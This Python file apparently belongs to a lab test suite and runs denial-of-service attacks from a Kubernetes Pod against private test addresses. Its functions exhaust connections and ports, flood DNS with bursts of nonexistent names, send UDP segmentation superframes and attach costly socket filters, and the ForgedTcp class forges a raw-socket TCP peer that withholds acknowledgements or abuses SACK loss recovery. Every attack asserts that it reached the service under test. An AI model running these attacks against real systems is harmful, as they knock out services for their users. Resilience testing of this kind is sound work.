"""Attacks that run in a Pod. The first argument is the name of a function.

Each one checks that it has reached the service: an attack that misses would prove nothing.
"""

import ctypes
import json
import resource
import select
import socket
import struct
import subprocess
import sys
import time
from contextlib import suppress
from pathlib import Path

from tests.lab.worker_clients import DNS, QUERY

POD, TARGET, LIMITED = "10.80.0.10", "10.80.0.3", "10.80.0.4"
SO_ATTACH_FILTER, SO_RCVBUFFORCE, UDP_SEGMENT, ETH_P_IP = 26, 33, 103, 0x0800
DROP, RANDOM = (0x06, 0), (0x20, 0xFFFF_F038)
"""Instructions of a socket filter: return 0; load a random number."""


def rounds(pause_s=0.0):
    """Wait for a line on stdin, then repeat until it ends."""
    print("ready", flush=True)
    input()
    yield
    print("one round is done", flush=True)
    while not select.select([sys.stdin], [], [], pause_s)[0]:
        yield


def set_filter(link, *instructions):
    code = ctypes.create_string_buffer(b"".join(struct.pack("HxxI", *each) for each in instructions))
    program = struct.pack("HP", len(instructions), ctypes.addressof(code))
    link.setsockopt(socket.SOL_SOCKET, SO_ATTACH_FILTER, program)


def datagrams(address):
    link = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
    link.settimeout(60)
    link.connect(address)
    return link


def hold(address, count, first=b""):
    held = []
    attempts = iter(range(count))
    for _ in rounds(1):
        for _ in attempts:
            with suppress(ConnectionError):  # above a limit
                held.append(socket.create_connection(address, 60))
                held[-1].sendall(first)
    assert len(held) >= 256


def unread():
    hold((TARGET, 9100), 4_000, b"\n")


def silent_tls():
    hold((LIMITED, 443), 3_000)


def superframes():
    link = datagrams((TARGET, 9102))
    link.setsockopt(socket.IPPROTO_UDP, UDP_SEGMENT, 8)
    for _ in rounds():
        link.send(bytes(8 * 127))
    assert link.recv(100) == bytes(8)
    last = datagrams((TARGET, 9102))  # the next attack would wait behind this one: up to minutes
    last.send(b"?")
    while not select.select([last], [], [], 0.2)[0]:
        last.send(b"?")


def dns_bursts():
    """2,000 queries at once, again and again. None is lost."""
    link = datagrams(DNS)
    link.setsockopt(socket.SOL_SOCKET, SO_RCVBUFFORCE, 8 << 20)
    queries = [number.to_bytes(2) + QUERY[2:].replace(b"kube", b"%04d" % number) for number in range(2_000)]
    for _ in rounds(0.05):
        for query in queries:
            link.send(query)
        assert {link.recv(512)[:2] for _ in queries} == {query[:2] for query in queries}


def dns_gso_flood():
    """Names that do not exist, 127 to a frame, as fast as the Pod can send. This needs no privilege."""
    link, query = datagrams(DNS), QUERY.replace(b"kube", b"%04d")
    link.setsockopt(socket.IPPROTO_UDP, UDP_SEGMENT, len(QUERY))
    frames = [b"".join(query % n for n in range(first, first + 127)) for first in range(0, 9_800, 127)]
    for _ in rounds():
        for frame in frames:
            link.send(frame)
    assert link.recv(512)[3] & 0x0F == 3
    last = datagrams(DNS)  # the next attack would wait behind this one
    last.send(QUERY)
    while not select.select([last], [], [], 0.2)[0]:
        last.send(QUERY)


def filters():
    """Each packet to this Pod passes 100 long filters. Answers still arrive, from daemon and worker."""
    sniffers = [socket.socket(socket.AF_PACKET, socket.SOCK_RAW, socket.htons(ETH_P_IP)) for _ in range(100)]
    for sniffer in sniffers:
        set_filter(sniffer, *[RANDOM] * 2_000, DROP)
    links = [datagrams(address) for address in (DNS, (TARGET, 9102)) for _ in range(64)]
    for _ in rounds():
        for link in links:
            link.send(QUERY)
        assert all(link.recv(512)[:2] == QUERY[:2] for link in links)


def no_acks():
    """Acknowledge nothing. A user timeout of 50 ms ends the connection before a retransmission, at 200."""
    sack, held = Path("/proc/sys/net/ipv4/tcp_sack"), []
    sack.write_text("0")  # with it, a tail loss probe is due earlier
    for _ in rounds(0.02):
        held.append(socket.create_connection((TARGET, 9103), 60))
        set_filter(held[-1], DROP)
        held[-1].send(b"x")
    sack.write_text("1")
    link = datagrams((TARGET, 9103))
    shortest = None
    while shortest is None:
        time.sleep(0.05)
        link.send(b"?")
        shortest = json.loads(link.recv(100))
    print(shortest * 1000)


def old_ports(first):
    """Use all connections that a Pod may have, from fixed ports, and never let the service see them end."""
    held = [socket.create_connection((LIMITED, 9101), 60, (POD, int(first) + n)) for n in range(256)]
    for link in held:
        link.send(b"x")
        assert link.recv(1) == b"x"
    subprocess.run(["ip", "link", "set", "eth0", "down"], check=True)


class ForgedTcp:
    """A connection on a raw socket, without state in the Pod's kernel. The service sends it many small
    segments."""

    PORT, BYTES = 9104, 4_000

    def __init__(self, port):
        from juneau.testing import packets

        self.packets, self.port = packets, port
        self.link = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_TCP)
        self.link.setsockopt(socket.SOL_SOCKET, SO_RCVBUFFORCE, 32 << 20)
        self.link.settimeout(60)
        self.deaf = socket.create_server((POD, port))  # otherwise the kernel would send RSTs
        set_filter(self.deaf, DROP)
        self.echo = self.first = 0
        self.send("S", 0, packets.mss(1_400) + b"\4\2\1\1\1" + packets.wscale(7))
        self.first = self.receive().seq + 1
        self.send("A", 0)

    def send(self, flags, acked, options=b""):
        options += b"\1\1" + self.packets.timestamps(1, self.echo)
        ends = {"src": POD, "dst": TARGET, "sport": self.port, "dport": self.PORT}
        numbers = {"seq": int(flags != "S"), "ack": self.number(acked)}
        self.link.sendto(self.packets.tcp(flags=flags, options=options, **ends, **numbers)[20:], (TARGET, 0))

    def number(self, offset):
        return (self.first + offset) % 2**32

    def receive(self):
        while (segment := self.packets.Tcp.decode(self.link.recv(1 << 16)[20:])).dport != self.port:
            pass
        self.echo = segment.timestamps[0]
        return segment

    def fill_window(self):
        """Acknowledge only enough to prevent a timeout. Return the number of bytes acknowledged."""
        acked = sent = 0
        while sent < self.BYTES:
            segment = self.receive()
            sent = max(sent, (segment.seq + len(segment.payload) - self.first) % 2**32)
            is_repeated = segment.seq != self.number(sent - 1)
            if is_repeated or not sent % 20:
                acked = sent if len(segment.payload) > 1 else min(acked + 1, sent)
                self.send("A", acked)
        return acked


def undo():
    """Each ACK makes the sender mark thousands of segments as lost, or undo this."""
    tcp = ForgedTcp(30_000)
    prepared = acked = tcp.fill_window()
    last = b"\1\1" + tcp.packets.sack((tcp.number(tcp.BYTES - 1), tcp.number(tcp.BYTES)))
    for _ in rounds(0.05):
        for _ in range(20):
            acked = min(acked + 1, tcp.BYTES)
            tcp.send("A", acked, last)  # with the echo of a timestamp from before all retransmissions
    tcp.send("R", acked)
    print(prepared)


if __name__ == "__main__":
    resource.setrlimit(resource.RLIMIT_NOFILE, (8192, 8192))
    globals()[sys.argv[1]](*sys.argv[2:])
